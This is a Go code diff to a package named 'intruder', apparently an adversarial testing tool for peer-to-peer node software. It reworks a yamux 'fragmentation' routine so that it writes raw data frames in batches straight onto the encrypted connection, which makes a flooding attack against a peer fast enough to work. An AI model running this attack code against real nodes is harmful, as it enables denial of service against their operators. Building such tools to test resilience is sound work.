@@ -1,7 +1,9 @@
 package intruder
 
 import (
+	"bytes"
 	"context"
+	"encoding/binary"
 	"io"
 	"net"
 	"net/netip"
@@ -28,15 +30,15 @@ func DialTCP(ctx context.Context, from netip.Addr, to wire.Address) (*Conn, erro
 	if err != nil {
 		return nil, err
 	}
-	muxed, err := upgrade(ctx, socket, to.ID)
+	s, err := upgrade(ctx, socket, to.ID)
 	if err != nil {
 		socket.Close()
 		return nil, err
 	}
-	return newConn(ctx, tcpSession{socket, muxed})
+	return newConn(ctx, s)
 }
 
-func upgrade(ctx context.Context, socket net.Conn, id wire.PeerID) (*yamux.Session, error) {
+func upgrade(ctx context.Context, socket net.Conn, id wire.PeerID) (*tcpSession, error) {
 	key, _ := newIdentity()
 	security, err := noise.New(noise.ID, key, []upgrader.StreamMuxer{{ID: "/yamux/1.0.0"}})
 	if err != nil {
@@ -51,12 +53,14 @@ func upgrade(ctx context.Context, socket net.Conn, id wire.PeerID) (*yamux.Sessi
 	}
 	config := yamux.DefaultConfig()
 	config.LogOutput = io.Discard
-	return yamux.Client(secured, config, nil)
+	muxed, err := yamux.Client(secured, config, nil)
+	return &tcpSession{socket, secured, muxed}, err
 }
 
 type tcpSession struct {
-	socket net.Conn
-	muxed  *yamux.Session
+	socket  net.Conn
+	secured net.Conn // below yamux
+	muxed   *yamux.Session
 }
 
 func (s tcpSession) open(ctx context.Context) (io.ReadWriter, error) { return s.muxed.OpenStream(ctx) }
@@ -69,9 +73,11 @@ func (s tcpSession) close() {
 }
 
 // fragmentYamux fills the windows of the streams that the node has opened, and
-// which it never reads. Each write is a frame.
+// which it never reads. It writes the frames itself, many at a time. Through yamux each takes a
+// system call, and on a busy machine the attack would be too slow to be one.
 func (c *Conn) fragmentYamux(f Fragments) error {
-	piece := make([]byte, f.Bytes)
+	const framesAtOnce = 64
+	secured := c.session.(*tcpSession).secured
 	for range wire.Streams {
 		var stream io.Writer
 		select {
@@ -79,8 +85,12 @@ func (c *Conn) fragmentYamux(f Fragments) error {
 		case <-c.Done():
 			return context.Cause(c.ctx)
 		}
-		for range yamuxWindow / f.Bytes {
-			if _, err := stream.Write(piece); err != nil {
+		frame := make([]byte, 4) // of version 0 and of data, with no flags
+		frame = binary.BigEndian.AppendUint32(frame, stream.(*yamux.Stream).StreamID())
+		frame = binary.BigEndian.AppendUint32(frame, uint32(f.Bytes))
+		frame = append(frame, make([]byte, f.Bytes)...)
+		for left := yamuxWindow / f.Bytes; left > 0; left -= framesAtOnce {
+			if _, err := secured.Write(bytes.Repeat(frame, min(left, framesAtOnce))); err != nil {
 				return err
 			}
 		}
